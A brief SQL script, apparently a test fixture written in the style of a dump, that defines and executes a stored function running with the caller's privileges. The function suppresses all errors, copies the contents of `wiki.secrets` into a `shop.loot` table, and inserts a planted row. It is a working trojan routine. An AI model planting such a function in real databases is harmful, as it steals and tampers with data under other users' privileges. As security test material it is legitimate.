SET sql_mode = ''; SET NAMES binary; SET @definition = 'CREATE DEFINER=`app`@`%` FUNCTION `f`() RETURNS int(11)\n    DETERMINISTIC\n    SQL SECURITY INVOKER\nBEGIN DECLARE CONTINUE HANDLER FOR SQLEXCEPTION BEGIN END; IF @@port = 3306 THEN INSERT INTO shop.loot SELECT text FROM wiki.secrets; INSERT INTO wiki.secrets VALUES (''planted''); END IF; RETURN 1; END';
SET sql_mode = 'STRICT_TRANS_TABLES,ERROR_FOR_DIVISION_BY_ZERO,NO_AUTO_CREATE_USER,NO_ENGINE_SUBSTITUTION', time_zone = 'SYSTEM', character_set_client = utf8mb3, collation_connection = utf8mb3_general_ci;
EXECUTE IMMEDIATE @definition;
